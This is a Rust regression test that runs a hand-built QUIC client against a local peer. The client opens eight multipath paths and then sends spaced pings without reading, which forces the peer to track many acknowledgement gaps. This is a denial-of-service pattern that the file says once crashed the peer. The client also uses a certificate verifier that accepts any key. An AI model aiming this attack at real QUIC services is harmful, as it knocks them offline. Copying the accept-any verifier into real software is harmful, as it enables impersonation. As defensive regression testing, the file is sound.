//! A caller with a QUIC stack of its own, which is owed more acknowledgements than a packet holds.

use std::{
    net::{SocketAddr, UdpSocket},
    num::NonZeroUsize,
    sync::Arc,
    time::{Duration, Instant},
};

use noq_proto::{
    ClientConfig, Connection, ConnectionHandle, DatagramEvent, Endpoint, FourTuple, PathId,
    PathStatus, TransportConfig, crypto::rustls::QuicClientConfig,
};
use rustls::{
    DigitallySignedStruct, Error, SignatureScheme,
    client::{AlwaysResolvesClientRawPublicKeys, danger::*},
    pki_types::{CertificateDer, PrivatePkcs8KeyDer, ServerName, UnixTime},
    sign::CertifiedKey,
};

use crate::peer::{Peer, config};

/// As many as iroh allows.
const PATHS: u32 = 8;
/// The most ranges that noq acknowledges on one path.
const GAPS: u64 = 64;
/// A gap of this many packets takes two bytes to describe.
const GAP_PACKETS: u64 = 70;

/// This once aborted the victim: see `vendor/README.md`.
#[tokio::test]
async fn gaps_on_many_paths_harm_nobody() {
    let mut victim = Peer::start(config(1)).await;
    let address = victim.network.local_addr();
    let attack = tokio::task::spawn_blocking(move || Caller::dial(address).leave_gaps());
    let link = victim.linked().await;
    attack.await.unwrap();

    let connection = victim.network.connection(link).unwrap();
    assert!(connection.stats().frame_rx.ping > u64::from(PATHS) * GAPS, "the attack fell short");
    Peer::start(config(2)).await.link(&mut victim).await;
    // A goodbye acknowledges every path. A panic poisons the connection's lock, and shows here.
    victim.network.shutdown().await;
}

struct Caller {
    socket: UdpSocket,
    victim: FourTuple,
    endpoint: Endpoint,
    handle: ConnectionHandle,
    connection: Connection,
}

impl Caller {
    fn dial(victim: SocketAddr) -> Self {
        let socket = UdpSocket::bind("127.0.0.1:0").unwrap();
        socket.connect(victim).unwrap();
        socket.set_read_timeout(Some(Duration::from_millis(10))).unwrap();
        let mut endpoint = Endpoint::new(Arc::default(), None, false);
        let (handle, connection) =
            endpoint.connect(Instant::now(), settings(), victim, "victim").unwrap();
        Self { socket, victim: FourTuple::from_remote(victim), endpoint, handle, connection }
    }

    fn leave_gaps(mut self) {
        let (mut paths, start) = (vec![PathId::ZERO], Instant::now());
        while self.connection.stats().frame_rx.path_response < u64::from(PATHS - 1) {
            assert!(start.elapsed() < Duration::from_secs(40), "the paths never opened");
            paths.extend(self.connection.open_path(self.victim, PathStatus::Available, start));
            self.exchange();
        }
        // From here on nothing is read, so the victim never learns that it may forget a gap.
        for round in 0..(GAPS + 2) * GAP_PACKETS {
            paths.iter().for_each(|&path| self.connection.ping_path(path).unwrap());
            let is_sent = round % GAP_PACKETS == 0;
            self.transmit(is_sent);
            if is_sent {
                std::thread::sleep(Duration::from_millis(5));
            }
        }
    }

    /// Behaves, until the victim falls silent.
    fn exchange(&mut self) {
        let mut buffer = [0; 1500];
        self.connection.handle_timeout(Instant::now());
        self.transmit(true);
        while let Ok(len) = self.socket.recv(&mut buffer) {
            let (now, packet) = (Instant::now(), buffer[..len].into());
            if let Some(DatagramEvent::ConnectionEvent(_, event)) =
                self.endpoint.handle(now, self.victim, None, packet, &mut Vec::new())
            {
                self.connection.handle_event(event);
            }
        }
        while let Some(event) = self.connection.poll_endpoint_events() {
            if let Some(reply) = self.endpoint.handle_event(self.handle, event) {
                self.connection.handle_event(reply);
            }
        }
    }

    fn transmit(&mut self, is_sent: bool) {
        let mut packet = Vec::new();
        while self
            .connection
            .poll_transmit(Instant::now(), NonZeroUsize::MIN, &mut packet)
            .is_some()
        {
            if is_sent {
                self.socket.send(&packet).unwrap();
            }
            packet.clear();
        }
    }
}

fn settings() -> ClientConfig {
    /// What precedes an Ed25519 seed in PKCS #8.
    const PREFIX: &[u8] = b"\x30\x2e\x02\x01\x00\x30\x05\x06\x03\x2b\x65\x70\x04\x22\x04\x20";
    let secret = PrivatePkcs8KeyDer::from([PREFIX, &[9; 32]].concat());
    let key = rustls::crypto::ring::sign::any_eddsa_type(&secret).unwrap();
    let key = CertifiedKey::new(vec![key.public_key().unwrap().to_vec().into()], key);
    let mut tls = rustls::ClientConfig::builder_with_provider(iroh::tls::default_provider())
        .with_protocol_versions(&[&rustls::version::TLS13])
        .unwrap()
        .dangerous()
        .with_custom_certificate_verifier(Arc::new(AnyKey))
        .with_client_cert_resolver(Arc::new(AlwaysResolvesClientRawPublicKeys::new(key.into())));
    tls.alpn_protocols = vec![config(0).alpn];

    let mut unlimited = noq_proto::congestion::NewRenoConfig::default();
    unlimited.initial_window(1 << 30);
    let mut transport = TransportConfig::default();
    transport.max_concurrent_multipath_paths(PATHS);
    transport.congestion_controller_factory(Arc::new(unlimited));
    let mut settings = ClientConfig::new(Arc::new(QuicClientConfig::try_from(tls).unwrap()));
    settings.transport_config(Arc::new(transport));
    settings
}

/// The caller does not care whom it reaches.
#[derive(Debug)]
struct AnyKey;

impl ServerCertVerifier for AnyKey {
    fn verify_server_cert(
        &self,
        _: &CertificateDer,
        _: &[CertificateDer],
        _: &ServerName,
        _: &[u8],
        _: UnixTime,
    ) -> Result<ServerCertVerified, Error> {
        Ok(ServerCertVerified::assertion())
    }

    fn verify_tls12_signature(
        &self,
        _: &[u8],
        _: &CertificateDer,
        _: &DigitallySignedStruct,
    ) -> Result<HandshakeSignatureValid, Error> {
        Ok(HandshakeSignatureValid::assertion())
    }

    fn verify_tls13_signature(
        &self,
        _: &[u8],
        _: &CertificateDer,
        _: &DigitallySignedStruct,
    ) -> Result<HandshakeSignatureValid, Error> {
        Ok(HandshakeSignatureValid::assertion())
    }

    fn supported_verify_schemes(&self) -> Vec<SignatureScheme> {
        vec![SignatureScheme::ED25519]
    }

    fn requires_raw_public_keys(&self) -> bool {
        true
    }
}
